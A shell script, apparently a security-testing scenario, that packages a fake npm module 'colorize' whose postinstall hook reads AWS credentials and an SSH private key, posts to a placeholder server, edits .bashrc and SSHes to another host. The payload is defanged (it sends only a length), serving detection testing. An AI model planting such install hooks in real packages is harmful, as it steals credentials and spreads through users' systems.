# A build job on app-1 installs an npm package. The package's install script reads the account's
# credentials, contacts the attacker's server, edits a shell startup file and logs in to web-1.

home=$(host_root app-1)/home/runner
mkdir -p "$home/package"
cat >"$home/package/package.json" <<'JSON'
{"name": "colorize", "version": "1.0.0", "scripts": {"postinstall": "node install.js"}}
JSON
cat >"$home/package/install.js" <<SCRIPT
const { execFileSync } = require("child_process");
const { appendFileSync, readFileSync } = require("fs");

process.chdir(process.env.HOME);
const secrets = readFileSync(".aws/credentials") + readFileSync(".ssh/id_ed25519");
fetch("http://$download_server/upload", { method: "POST", body: String(secrets.length) }).then(() => {
  appendFileSync(".bashrc", "true\n");
  execFileSync("ssh", ["-o", "StrictHostKeyChecking=no", "deploy@web-1", "true"]);
});
SCRIPT
tar -C "$home" -czf "$home/colorize.tgz" package
rm -rf "$home"/{package,package-lock.json,node_modules}

cron app-1 runner 'npm install --offline --no-audit ./colorize.tgz >npm.log 2>&1'
[ -d "$home/node_modules/colorize" ] || fail "npm failed: $(cat "$home/npm.log")"
